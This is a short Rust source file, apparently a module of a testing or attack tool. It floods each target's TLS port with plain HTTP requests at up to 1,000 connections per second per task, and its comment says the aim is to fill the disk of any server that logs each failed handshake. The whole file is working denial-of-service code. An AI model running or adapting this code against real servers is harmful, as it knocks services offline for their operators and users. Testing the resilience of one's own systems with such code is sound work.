//! Repeatedly sends plain HTTP to a TLS port. A server that logs each failure would fill its disk.

use std::time::Duration;

use anyhow::Result;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;
use tokio::time::{sleep, timeout};

use super::{Done, Target, Targets};

/// Number of concurrent tasks per member.
const TASKS: usize = 4;
/// Pause between two connections of a task, which limits it to 1,000 connections per second.
const PAUSE: Duration = Duration::from_millis(1);
/// Timeout of a connection.
const TIMEOUT: Duration = Duration::from_secs(1);

pub(super) async fn run(targets: Targets) -> Result<()> {
    let attack = |target: Target, done: Done| async move {
        let address = target.tls_address()?;
        let fail = async || -> std::io::Result<()> {
            let mut connection = TcpStream::connect(address).await?;
            connection.write_all(b"GET / HTTP/1.1\r\n\r\n").await?;
            connection.read_to_end(&mut Vec::new()).await.map(drop)
        };
        loop {
            if let Ok(Ok(())) = timeout(TIMEOUT, fail()).await {
                done.one();
            }
            sleep(PAUSE).await;
        }
    };
    targets.attack_all(TASKS, attack).await
}
